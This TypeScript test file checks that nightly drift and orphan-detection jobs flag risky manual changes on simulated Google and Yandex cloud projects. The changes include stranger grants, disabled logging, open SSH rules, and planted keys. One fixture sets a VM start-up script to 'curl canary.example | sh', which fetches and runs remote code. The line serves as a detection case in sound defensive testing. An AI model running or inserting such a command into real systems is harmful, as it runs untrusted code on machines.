// One team's world through both nightly jobs, while people change what lies around its resources.
import { expect, test } from 'vitest';
import type { ForgeKind } from '../../../support/ci/forge.ts';
import { openNightsOf } from '../../../support/ci/nights.ts';
import type { AnyCloud } from '../../../support/cloud/any-cloud.ts';
import { changing, sshKey, tcp } from '../../../support/scenes/project-defaults.ts';
import {
  APP,
  googleBesideState,
  grantOnFolder,
  grantOnProject,
  openGoogleTeam,
  openYandexTeam,
  pointContainerAt,
  pointServiceAt,
  yandexBesideState,
} from '../../../support/scenes/watched-team.ts';
import { plant } from '../../../support/yandex-services/others.ts';
import { theOne } from '../../../support/yandex-services/steps.ts';

/** The most requests or commands in these worlds, without the reads of the surroundings. */
const BUDGET = {
  google: { plan: 3, playbook: 21, state: 21 },
  yandex: { plan: 3, playbook: 68, state: 68 },
};

const WAYS = [
  ['playbook', 'github'],
  ['state', 'gitlab'],
] as const;

/** A change by hand, the job that tells of it, and what its post says. */
type Change = readonly [job: 'drift' | 'orphans', words: RegExp, make: () => unknown];

interface Team {
  readonly cloud: AnyCloud;
  readonly words: string;
  /** The requests or commands since the last reset. */
  readonly sent: () => number;
  readonly mostInQuietNight: number;
  readonly changes: readonly Change[];
}

const [ANN, SAM] = [sshKey('canary-ann'), sshKey('canary-sam')];
const HIDDEN = new RegExp(`canary|${ANN.material}|${SAM.material}`);
const literal = (text: string) => new RegExp(text.replace(/\W/g, '\\$&'));

async function play(kind: ForgeKind, { cloud, words, sent, mostInQuietNight, changes }: Team): Promise<void> {
  const { forge, night, log } = await openNightsOf(kind, cloud, words);
  const bothJobs = async () => {
    const told: Record<string, readonly string[]> = {};
    for (const job of ['drift', 'orphans'] as const) {
      const ended = await night(job);
      expect(ended.code, log()).toBe(0);
      expect(log()).not.toMatch(HIDDEN);
      if (ended.told.length > 0) told[job] = ended.told;
    }
    return told;
  };

  expect(await bothJobs()).toEqual({ drift: [expect.stringMatching(/Drift: 1 unmanaged grant.* in sync.*founder/s)] });
  cloud.resetRequests();
  expect(await bothJobs()).toEqual({});
  expect(sent()).toBeLessThanOrEqual(mostInQuietNight);

  // A night that tells only its own change has not told an earlier one again.
  const toldEarlier = [/founder/];
  for (const [job, says, make] of changes) {
    await make();
    const told = await bothJobs();
    expect(told).toEqual({ [job]: [expect.stringMatching(says)] });
    expect(toldEarlier.filter((earlier) => earlier.test(String(told[job])))).toEqual([]);
    toldEarlier.push(says);
  }
  expect(await bothJobs()).toEqual({});
  expect(JSON.stringify([forge.issues, forge.issueComments])).not.toMatch(HIDDEN);
}

test.each(WAYS)(
  'on Google with a %s, each change by hand is told on the next night, and not again',
  async (way, forge) => {
    const cloud = await openGoogleTeam();
    await cloud.report('plan playbook.yaml');
    expect(cloud.requests.length).toBeLessThanOrEqual(BUDGET.google.plan);
    const words = way === 'state' ? await googleBesideState(cloud) : 'playbook.yaml';
    const bob = changing(cloud);
    const hiddenValue: Change = ['drift', /DATABASE_URL.*by bob@/s, () => pointServiceAt(cloud, 'staging')];
    const changes: readonly Change[] = [
      [
        'drift',
        /stranger@.*by bob@/s,
        () => grantOnProject(cloud, 'bob', 'roles/editor', 'user:stranger@else.example'),
      ],
      ['orphans', /sinks\/_Default.*sink is turned off/s, () => bob.sink({ disabled: true })],
      ['orphans', /buckets\/_Default.*retentionDays is 1/s, () => bob.logBucket({ retentionDays: 1 })],
      ['orphans', /default-allow-ssh.*by bob@/s, () => bob.rule('ssh', { allowed: [tcp()] })],
      ['orphans', /hmacKeys\/GOOG.*by bob@/s, () => bob.hmacKey(APP)],
      ['orphans', /OS Login off/, () => bob.metadata({ 'enable-oslogin': 'FALSE' })],
      ['orphans', /serial console on/, () => bob.metadata({ 'serial-port-enable': 'true' })],
      ['orphans', /start-up script/, () => bob.metadata({ 'startup-script': 'curl canary.example | sh' })],
      ['orphans', /1 lasting SSH key/, () => bob.metadata({ 'ssh-keys': ANN.line })],
      ['orphans', literal(SAM.fingerprint), () => bob.metadata({ 'ssh-keys': `${ANN.line}\n${SAM.line}` })],
      [
        'orphans',
        /the exclusion all/,
        () => bob.sink({ disabled: false, exclusions: [{ name: 'all', filter: 'severity>=DEFAULT' }] }),
      ],
      ...(way === 'state' ? [hiddenValue] : []),
    ];
    const sent = () => cloud.requests.length;
    await play(forge, { cloud, words, sent, mostInQuietNight: BUDGET.google[way] + 10, changes });
  },
  120_000,
);

test.each(WAYS)(
  'on Yandex Cloud with a %s, each change by hand is told on the next night, and not again',
  async (way, forge) => {
    const cloud = await openYandexTeam();
    await cloud.report('plan playbook.yaml');
    expect(cloud.commands.length).toBeLessThanOrEqual(BUDGET.yandex.plan);
    const words = way === 'state' ? await yandexBesideState(cloud) : 'playbook.yaml';
    const service_account_id = theOne(cloud, 'iam service-account').id;
    const apiKey = (id: string): Change => [
      'orphans',
      literal(id),
      () => plant(cloud, 'iam api-key', { id, service_account_id, masked_secret: '****canary' }),
    ];
    const hiddenValue: Change = ['drift', /DATABASE_URL/, () => pointContainerAt(cloud, 'staging')];
    const changes: readonly Change[] = [
      ['drift', /ajestranger/, () => grantOnFolder(cloud, 'editor', 'ajestranger000000001')],
      apiKey('ajefirstkey000000001'),
      apiKey('ajesecondkey00000001'),
      ...(way === 'state' ? [hiddenValue] : []),
    ];
    const [sent, accounts] = [() => cloud.commands.length, 1];
    await play(forge, { cloud, words, sent, mostInQuietNight: BUDGET.yandex[way] + 2 + accounts, changes });
  },
  120_000,
);
